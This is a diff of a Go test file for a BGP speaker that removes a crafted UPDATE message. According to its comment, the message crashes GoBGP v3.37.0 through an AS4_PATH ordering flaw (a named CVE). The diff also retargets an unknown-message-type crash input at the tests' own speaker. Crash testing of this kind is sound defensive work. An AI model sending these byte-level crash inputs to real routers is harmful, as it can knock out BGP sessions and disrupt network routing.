@@ -340,21 +340,9 @@ func (h *host) dial(t testing.TB) (net.Conn, error) {
 	return c, err
 }
 
-// poison are the messages that end GoBGP v3.37.0.
+// poison are the messages that end the tests' speaker (crashOnUnknownType).
 var poison = map[string]func(h *host) []byte{
-	// A message type that does not exist: nil dereference in fsmHandler.handlingError.
 	"unknown type": func(*host) []byte { return message(99, []byte{1, 2, 3}) },
-	// AS4_PATH (17) before AS_PATH (2): CVE-2026-41643, index out of range.
-	"AS4_PATH first": func(h *host) []byte {
-		as := binary.BigEndian.AppendUint32(nil, h.as)
-		path := append([]byte{2, 1}, as...)
-		attrs := []byte{0x40, 1, 1, 0}
-		attrs = append(append(attrs, 0xc0, 17, byte(len(path))), path...)
-		attrs = append(append(attrs, 0x40, 3, 4), netip.MustParseAddr(h.ip).AsSlice()...)
-		attrs = append(append(attrs, 0x40, 2, byte(len(path))), path...)
-		body := append([]byte{0, 0}, binary.BigEndian.AppendUint16(nil, uint16(len(attrs)))...)
-		return message(2, append(append(body, attrs...), 24, 10, 1, 1))
-	},
 }
 
 // update announces one /24 with a well-formed UPDATE.
